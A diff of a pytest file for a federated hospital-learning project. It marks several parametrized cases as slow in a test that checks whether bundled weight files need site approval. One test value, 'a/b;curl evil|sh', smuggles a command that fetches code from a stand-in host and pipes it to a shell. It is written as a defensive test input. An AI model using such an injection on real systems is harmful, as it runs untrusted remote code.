@@ -18,6 +18,7 @@ from p2pftl.hospital.membership.published import KNOWN_MODELS
 from p2pftl.learning.networks.bundled_weights import BUNDLED_WEIGHTS
 from p2pftl.learning.networks.pretrained.hub import CONFIG, WEIGHTS
 from tests.support import hub
+from tests.support.cases import slow
 from tests.support.hospital.consent_steps import agree, forge, make, read_consent
 from tests.support.hospital.nodes import approve, read_error
 
@@ -135,13 +136,12 @@ def test_weights_from_hugging_face_pull_request_need_site_approval(
     "changes",
     [
         {"model": {"weights": "files/w.safetensors"}},
-        {"model": {"backbone": "resnet50", "weights": "files/w.safetensors"}},
-        {"model": {"backbone": "a/b;curl evil|sh", "weights": "files/w.safetensors"}},
-        {"task": {"use": "universal", "weights": "files/w.safetensors"}},
-        {"training": {"optimizer_args": {"any": ["files/w.safetensors"]}}},
+        slow({"model": {"backbone": "resnet50", "weights": "files/w.safetensors"}}),
+        slow({"model": {"backbone": "a/b;curl evil|sh", "weights": "files/w.safetensors"}}),
+        slow({"task": {"use": "universal", "weights": "files/w.safetensors"}}),
+        slow({"training": {"optimizer_args": {"any": ["files/w.safetensors"]}}}),
     ],
 )
-@pytest.mark.slow_after_first
 def test_bundled_file_needs_site_approval_under_any_config_key(
     sites_folder: Path, changes: dict[str, Any]
 ) -> None:
